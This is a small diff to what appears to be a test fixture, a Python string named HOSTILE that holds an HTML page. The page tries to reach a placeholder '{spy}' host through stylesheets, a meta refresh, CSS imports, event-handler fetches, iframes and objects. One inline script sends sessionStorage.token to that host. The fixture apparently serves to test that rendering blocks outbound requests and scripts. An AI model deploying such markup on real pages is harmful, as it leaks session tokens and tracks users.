@@ -29,7 +29,8 @@ TOKENS = [
 ]
 HOSTILE = """<html><head><link rel="stylesheet" href="{spy}/sheet"><meta http-equiv="refresh" content="0;{spy}/refresh">
 <style>@import url({spy}/import); h1 {{ color: rgb(0, 128, 0); background: url({spy}/background) }}</style></head>
-<body onload="fetch('{spy}/script-onload')"><h1>Grüße</h1><img src="{spy}/picture" onerror="fetch('{spy}/script-error')">
+<body onload="fetch('{spy}/script-onload')"><h1>Grüße</h1>
+<img src="{spy}/picture" onerror="fetch('{spy}/script-error')">
 <script>fetch('{spy}/script-' + sessionStorage.token); top.document.title = 'taken'</script>
 <script src="{spy}/script-file"></script><iframe src="{spy}/frame"></iframe><object data="{spy}/object"></object>
 <a href="{{{{view_url}}}}">View</a></body></html>"""
